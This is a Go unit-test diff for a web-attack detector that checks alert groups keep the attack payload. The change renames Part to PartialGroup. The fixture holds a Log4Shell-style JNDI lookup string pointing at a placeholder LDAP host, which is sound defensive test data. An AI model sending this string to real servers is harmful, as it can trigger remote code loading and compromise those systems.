@@ -14,7 +14,9 @@ import (
 func TestAGroupKeepsThePayloadOfAWebAttack(t *testing.T) {
 	const payload = "${jndi:ldap://198.51.100.7:1389/a}"
 	var got string
-	judge := webattack.New(nil).NewJudge(func(a *alert.Alert) { got = Part(&api.Alert{Detector: a.Detector, Metadata: a.Metadata}).Payload })
+	judge := webattack.New(nil).NewJudge(func(a *alert.Alert) {
+		got = PartialGroup(&api.Alert{Detector: a.Detector, Metadata: a.Metadata}).Payload
+	})
 	e := &event.Event{}
 	e.Class = event.ClassLog
 	e.Str(event.HTTPRequestMethod, "GET")
